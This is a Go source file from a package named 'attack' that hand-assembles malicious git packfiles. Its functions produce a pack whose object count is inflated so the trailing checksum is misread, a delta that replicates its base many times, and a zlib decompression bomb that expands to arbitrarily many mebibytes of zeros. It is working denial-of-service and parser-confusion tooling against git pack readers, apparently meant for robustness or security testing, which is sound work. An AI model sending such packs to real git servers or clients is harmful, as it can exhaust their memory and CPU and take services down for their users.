package attack

import (
	"bytes"
	"compress/zlib"
	"crypto/sha1"
	"encoding/binary"
	"slices"
)

// madePack is a pack that is put together by hand (gitformat-pack(5)).
type madePack struct {
	bytes.Buffer
	count int
	at    []int // where each object begins
}

var kinds = map[string]int{"commit": 1, "tree": 2, "blob": 3, "tag": 4}

const ofsDelta = 6

func newPack() *madePack {
	p := &madePack{}
	p.Write(make([]byte, 12)) // the header, known at the end
	return p
}

// header begins an object that says it is of this kind and size.
func (p *madePack) header(kind int, size uint64) {
	p.at = append(p.at, p.Len())
	p.count++
	b := byte(kind<<4) | byte(size&15)
	for size >>= 4; size > 0; size >>= 7 {
		p.WriteByte(b | 0x80)
		b = byte(size & 0x7f)
	}
	p.WriteByte(b)
}

func (p *madePack) add(o object) {
	p.header(kinds[o.kind], uint64(len(o.data)))
	p.deflate(o.data)
}

func (p *madePack) deflate(data []byte) {
	z, _ := zlib.NewWriterLevel(p, zlib.BestSpeed)
	_, _ = z.Write(data)
	_ = z.Close()
}

// delta adds a delta on an earlier object of the pack.
func (p *madePack) delta(base int, delta []byte) {
	distance := p.Len() - p.at[base]
	p.header(ofsDelta, uint64(len(delta)))
	encoded := []byte{byte(distance & 0x7f)}
	for distance >>= 7; distance > 0; distance >>= 7 {
		distance--
		encoded = append([]byte{byte(distance&0x7f) | 0x80}, encoded...)
	}
	p.Write(encoded)
	p.deflate(delta)
}

// end is the whole pack, with a right checksum, announcing this many objects.
func (p *madePack) end(count int) []byte {
	head := append([]byte("PACK"), 0, 0, 0, 2)
	head = binary.BigEndian.AppendUint32(head, uint32(count))
	copy(p.Bytes(), head)
	sum := sha1.Sum(p.Bytes())
	return append(p.Bytes(), sum[:]...)
}

// fewer is a pack that announces more objects than it has. What follows is read as one more, which is the checksum: it is one that begins like no object.
func fewer(p *madePack) []byte {
	for more := 3; ; more++ {
		pack := slices.Clone(p.end(p.count + more))
		if kind := pack[len(pack)-sha1.Size] >> 4 & 7; kind == 0 || kind == 5 {
			return pack
		}
	}
}

// repeated is a delta that copies its whole base this many times.
func repeated(base, times int) []byte {
	delta := binary.AppendUvarint(binary.AppendUvarint(nil, uint64(base)), uint64(base*times))
	for range times {
		for at := 0; at < base; at += 0xffffff {
			n := min(base-at, 0xffffff)
			delta = append(delta, 0xff, byte(at), byte(at>>8), byte(at>>16), byte(at>>24), byte(n), byte(n>>8), byte(n>>16))
		}
	}
	return delta
}

// zeros is the zlib stream of this many MiB of zeros, at the price of one of them: all blocks after the first are the same.
func zeros(mebibytes int) []byte {
	var b bytes.Buffer
	z, _ := zlib.NewWriterLevel(&b, zlib.BestCompression)
	block := make([]byte, 1<<20)
	mark := func() int { _, _ = z.Write(block); _ = z.Flush(); return b.Len() }
	first, second := mark(), mark()
	again := bytes.Clone(b.Bytes()[first:second])
	out := bytes.Clone(b.Bytes()[:first])
	for range mebibytes - 1 {
		out = append(out, again...)
	}
	out = append(out, 1, 0, 0, 0xff, 0xff) // a last block with nothing in it
	return binary.BigEndian.AppendUint32(out, uint32(mebibytes<<20%65521)<<16|1)
}

// holding is a pack with these objects.
func holding(objects []object) *madePack {
	p := newPack()
	for _, o := range objects {
		p.add(o)
	}
	return p
}
